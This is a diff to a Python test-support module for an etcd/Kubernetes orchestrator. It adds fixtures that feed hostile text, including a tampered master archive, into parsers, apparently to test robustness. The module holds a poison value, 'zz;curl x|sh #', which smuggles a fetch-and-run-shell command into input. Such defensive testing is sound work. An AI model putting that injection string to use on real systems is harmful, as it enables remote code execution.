@@ -9,10 +9,11 @@ import inspect
 import re
 import typing
 from collections.abc import Callable, Iterable, Mapping, Sequence
-from dataclasses import dataclass
+from dataclasses import dataclass, replace
 from functools import cache
 from pathlib import Path
 from types import ModuleType
+from typing import Any
 
 import orchestrator
 from harness.wal import MemoryScratch
@@ -22,12 +23,14 @@ from orchestrator.core.checks.manual import RestoreMethod
 from orchestrator.core.checks.preflight import check_all
 from orchestrator.core.hosts.host_facts import HostFacts
 from orchestrator.core.hosts.kubelet import StaticPod
+from orchestrator.core.hosts.lost_cluster import LostMaster
 from orchestrator.core.inventory.inventory import Host
 from orchestrator.core.model.finding import Finding
 from orchestrator.core.model.outcome import Output
 from orchestrator.core.model.plan import MasterFacts
 from orchestrator.core.model.proof import Proof, RestoredState
 from orchestrator.distros import DISTROS
+from orchestrator.distros.kubeadm_archive import read_lost_master
 from orchestrator.etcd.history import ScratchFile
 from orchestrator.etcd.ids import ClusterIds
 from orchestrator.etcd.snapshot import SnapshotFacts
@@ -36,6 +39,7 @@ from orchestrator.kubernetes.contents import Contents, ContentsReader
 from tests.support import builders
 from tests.support.fact_names import facts_read_by
 from tests.support.facts_text import facts_text
+from tests.support.lost_masters import archive
 from tests.unit.distros.recordings import host, recorded
 
 PACKAGE = Path(orchestrator.__file__).parent
@@ -72,6 +76,9 @@ OPERATOR_INPUT_PARSERS = {"parse_location", "parse_destination", "parse_point", 
 
 
 MASTER, HOST, PLAN, HONEST = recorded("master"), host(), builders.plan(), builders.masters(quorum=True)
+
+
+LOST_FILES = archive([1])["old-1"]
 
 
 POISON = "zz;curl x|sh #"
@@ -111,12 +118,24 @@ def replace_every_third_fact(text: str) -> dict[str, str]:
     return {name: text if (len(text) + index) % 3 == 0 else MASTER.get(name, "") for index, name in enumerate(names)}
 
 
+def hostile_archive(text: str) -> list[HostFile]:
+    """Return a master's archived files, one of which has ``text`` as its content."""
+    files = list(LOST_FILES)
+    index = len(text) % len(files)
+    files[index] = replace(files[index], content=text.encode("utf-8", "replace"))
+    return files
+
+
 ARGUMENT_FACTORIES: dict[object, Callable[[str], object]] = {
     RaftEntry: lambda text: RaftEntry(1, 1, NORMAL, text.encode()),
     str: str,
     bytes: lambda text: text.encode("utf-8", "replace"),
     Iterable[bytes]: lambda text: [text.encode("utf-8", "replace")],
     FileTree: lambda text: FileTree([HostFile(text, FileKind.FILE, 0, content=text.encode("utf-8", "replace"))]),
+    Iterable[str]: lambda text: [text],
+    Sequence[HostFile]: hostile_archive,
+    Mapping[str, LostMaster]: lambda _: {"old-1": read_lost_master("old-1", LOST_FILES)},
+    Sequence[Mapping[str, Any]]: lambda text: [{"metadata": {"name": text}, "data": {"ClusterConfiguration": text}}],
     Contents: lambda _: ContentsReader().result(),
     Output: lambda text: Output(0, text.encode("utf-8", "replace")),
     Mapping[str, str]: replace_every_third_fact,
